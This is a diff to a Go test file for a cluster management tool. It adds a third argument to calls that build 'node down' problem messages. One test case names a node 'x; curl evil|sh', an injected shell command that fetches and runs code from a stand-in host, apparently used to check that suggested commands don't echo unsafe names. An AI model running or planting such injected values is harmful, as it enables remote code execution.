@@ -104,10 +104,10 @@ func faults() []fault {
 		}},
 		{"error node n1", "can't reach", "'cube node remove n1'", func(c cluster) {
 			c.n1.Node.Status, c.n1.Facts, c.n1.Gossip = api.NodeDown, nil, api.MemberFailed
-			c.problem(wording.NodeDownProblem(c.n1.Node, false))
+			c.problem(wording.NodeDownProblem(c.n1.Node, false, false))
 		}},
 		{"error node x; curl evil|sh", "can't reach", "'cube node remove NODE'", func(c cluster) {
-			c.problem(wording.NodeDownProblem(&api.Node{Name: "x; curl evil|sh"}, false))
+			c.problem(wording.NodeDownProblem(&api.Node{Name: "x; curl evil|sh"}, false, false))
 		}},
 		{"error job web", "crashed", "'cube cluster status'", func(c cluster) {
 			c.problem(api.Problem{Kind: api.ProblemJob, Name: "web", Severity: api.SeverityError, Reason: "crashed"})
@@ -400,7 +400,7 @@ func TestGrouping(t *testing.T) {
 		if i < 100 {
 			space(n, 99*gib+uint64(i)*mib, 100*gib)
 		} else if i < 130 {
-			f.Status.Problems = append(f.Status.Problems, wording.NodeDownProblem(n.Node, false))
+			f.Status.Problems = append(f.Status.Problems, wording.NodeDownProblem(n.Node, false, false))
 		}
 	}
 	var got []string
